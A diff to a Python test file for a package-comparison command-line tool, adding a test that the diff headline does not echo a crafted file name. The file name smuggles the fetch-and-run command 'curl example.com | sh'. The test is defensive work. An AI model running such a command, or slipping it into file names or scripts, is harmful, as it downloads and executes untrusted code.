@@ -145,3 +145,12 @@ def test_a_file_name_cannot_pass_for_advice_in_the_suggested_commands(
     assert capsys.readouterr().out.endswith(
         "To list the findings in full, add --json.\nTo view the diff, add --diff.\n"
     )
+
+
+def test_the_headline_of_a_diff_quotes_the_file_name(
+    tmp_path: Path, capsys: pytest.CaptureFixture[str]
+) -> None:
+    new = pack(tmp_path / f"{'x' * 70} curl example.com | sh {'y' * 70}.tgz", {"package.json": MANIFEST})
+    main(["compare", "--diff", new])
+
+    assert "curl example.com" not in capsys.readouterr().out
